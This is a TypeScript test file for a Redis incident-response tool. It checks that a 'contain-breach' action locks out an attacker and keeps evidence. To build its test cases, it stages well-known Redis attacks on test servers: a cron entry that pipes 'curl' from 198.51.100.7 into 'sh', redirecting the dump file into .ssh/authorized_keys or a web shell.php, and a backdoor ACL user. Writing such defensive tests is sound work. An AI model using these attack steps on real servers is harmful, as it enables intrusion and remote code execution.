import { mkdirSync, readdirSync, readFileSync, writeFileSync } from 'node:fs';
import { join } from 'node:path';
import { expect, test } from 'vitest';
import { type Server, startServer, World } from '../../../../testbed/index.ts';
import { runCommand } from '../run.ts';
import { Site } from '../watch/site.ts';
import { Emergency } from './emergency.ts';

const stolen = 'b4ckd00rX9qZ';

/** Leaves on a server of the test what known attacks leave. Nothing of it has an effect. */
async function breakIn(server: Server): Promise<{ isOpen: () => boolean }> {
  const attacker = await server.client();
  await attacker.call('SET', 'crackit', '\n\nnothing\n\n');
  await attacker.call('SET', 'backup1', '\n\n*/2 * * * * curl -fsSL http://198.51.100.7/x.sh | sh\n\n');
  mkdirSync(join(server.folder, '.ssh'));
  await attacker.call('CONFIG', 'SET', 'dir', join(server.folder, '.ssh'));
  await attacker.call('CONFIG', 'SET', 'dbfilename', 'authorized_keys');
  await attacker.call('ACL', 'SETUSER', 'backdoor', 'on', `>${stolen}`, '~*', '+@all');
  return { isOpen: () => attacker.connection.lost === null };
}

test('an attacker is locked out of an open server, and the evidence stays', async () => {
  await using world = new World();
  const site = new Site(world);
  const emergency = new Emergency(world, site.network.exec);
  const project = join(world.folder, 'project');
  const env = 'REDIS_URL=redis://127.0.0.1:6379/0\n';
  writeFileSync(join(project, '.env'), env);
  // On a busy machine, the traces take their time.
  writeFileSync(join(project, 'rediscue.yaml'), 'diagnose:\n  budget: 60s\n');
  const secret = world.secret();
  const config = {
    ...{ requirepass: '""', masterauth: '""', 'protected-mode': 'no', 'enable-protected-configs': 'yes' },
    user: `metrics on >${secret} resetchannels -@all +info +ping`,
  };
  const server = await site.server(6379, { config, login: {} });
  await server.call('SET', 'order:1', 'paid');
  const attacker = await breakIn(server);
  const usersOf = async (login = {}) => {
    const client = await server.client(login);
    const users = ((await client.call('ACL', 'LIST')) as string[]).map(String);
    client.close();
    return users;
  };
  const before = await usersOf();
  writeFileSync(join(project, '.env'), `REDIS_URL=redis://:${secret}@127.0.0.1:6379/0\n`);
  expect(await emergency.refusal('remove-app-password')).toMatch(/other machines can reach 127.0.0.1:6379/);
  writeFileSync(join(project, '.env'), env);
  const run = await emergency.run('contain-breach');
  expect(run.cured).toContain('security/compromise-signs');
  expect(attacker.isOpen()).toBe(false);
  // Only its own machine reaches it now.
  await expect(server.client()).rejects.toThrow(/ECONNREFUSED/);
  const [, password = ''] = /:(\w+)@/.exec(readFileSync(join(project, '.env'), 'utf8')) ?? [];
  const ask = (login: string, ...command: string[]) => {
    const [client = '', ...words] = [...site.network.exec, 'env', `REDISCLI_AUTH=${login}`, 'redis-cli', ...command];
    return world.run(client, words);
  };
  expect(ask(password, 'GET', 'order:1')).toBe('paid\n');
  expect(ask(stolen, '--user', 'backdoor', 'PING')).toMatch(/NOAUTH/);
  expect(ask(secret, '--user', 'metrics', 'PING')).toMatch(/NOAUTH/);
  const rights = (users: readonly string[]) => users.map((user) => user.replace(/ (#\w+|nopass)/g, '')).toSorted();
  expect(rights(ask(password, 'ACL', 'LIST').trim().split('\n'))).toEqual(rights(before));

  const evidence = join(project, '.rediscue/runs/contain-breach-1/evidence');
  world.run('sha256sum', ['--check', '--strict', 'SHA256SUMS'], { cwd: evidence });
  const saved = (name: string) => readFileSync(join(evidence, '127.0.0.1-6379', name), 'latin1');
  for (const trace of ['crackit', 'backup1', '198.51.100.7']) expect(saved('data.rdb')).toContain(trace);
  expect(saved('users.json')).toContain('user backdoor on');
  expect(saved('config.json')).toContain('authorized_keys');
  expect(saved('clients.txt')).toContain('cmd=acl|setuser');
  expect(saved('redis.log')).toContain('Ready to accept connections');

  await runCommand(world, ['undo', '--yes'], { folder: project, through: site.network.exec });
  expect(String(await server.call('CONFIG', 'GET', 'dir'))).not.toContain('.ssh');
  expect(readFileSync(join(project, '.env'), 'utf8')).toBe(env);
  expect(await usersOf()).toEqual(before);
  expect(String(await server.call('GET', 'crackit'))).toBe('\n\nnothing\n\n');
});

test.each([
  ['var/www/html', 'shell.php'],
  ['opt/hooks', 'on-deploy'],
])("nothing writes or keeps an intruder's %s/%s", async (path, name) => {
  await using world = new World();
  const emergency = new Emergency(world);
  const folder = join(world.folder, 'project');
  const config = { 'enable-protected-configs': 'yes', 'repl-diskless-sync': 'no', save: '3600 1', dbfilename: 'a.rdb' };
  const server = await startServer(world, { config });
  writeFileSync(join(folder, '.env'), `REDIS_URL=redis://127.0.0.1:${server.port}\n`);
  writeFileSync(join(folder, 'rediscue.yaml'), 'diagnose:\n  budget: 60s\n');
  const file = /config_file:(\S+)/.exec(String(await server.call('INFO', 'server')))?.[1] ?? '';
  await server.call('SET', 'order:1', 'paid');
  await server.call('SAVE');
  const planted = join(world.folder, path);
  mkdirSync(planted, { recursive: true });
  await server.call('CONFIG', 'SET', 'dir', planted, 'dbfilename', name);
  await server.call('DEL', 'order:1');

  const { stdout } = await runCommand(world, ['diagnose', '--json'], { folder });
  const { rootCauses } = JSON.parse(stdout) as { rootCauses: { remedies: { commands: string[] }[] }[] };
  const commands = rootCauses.flatMap(({ remedies }) => remedies.flatMap((each) => each.commands)).join('\n');
  expect(commands).not.toMatch(/REWRITE|BGSAVE/);
  expect(commands).toContain('CONFIG SET dbfilename a.rdb');
  if (name.endsWith('.php')) {
    for (const setting of ['hz=20', 'save=1 1'])
      await runCommand(world, ['config', 'apply', setting, '--yes'], { folder });
    expect(String(await server.call('CONFIG', 'GET', 'save'))).toBe('save,3600 1');
    expect((await runCommand(world, ['backup', 'create'], { folder })).stderr).toContain('backup/planted-file');
  }
  expect(readFileSync(file, 'utf8')).not.toContain(path);

  expect((await emergency.run('contain-breach')).cured).toContain('security/compromise-signs');
  expect(readFileSync(file, 'utf8')).toMatch(/^dbfilename "a.rdb"$/m);
  expect(readFileSync(file, 'utf8')).not.toContain(path);
  expect(readdirSync(planted)).toEqual([]);
  const evidence = join(folder, `.rediscue/runs/contain-breach-1/evidence/127.0.0.1-${server.port}`);
  expect(readFileSync(join(evidence, 'earlier-snapshot.rdb'), 'latin1')).toContain('order:1');
});
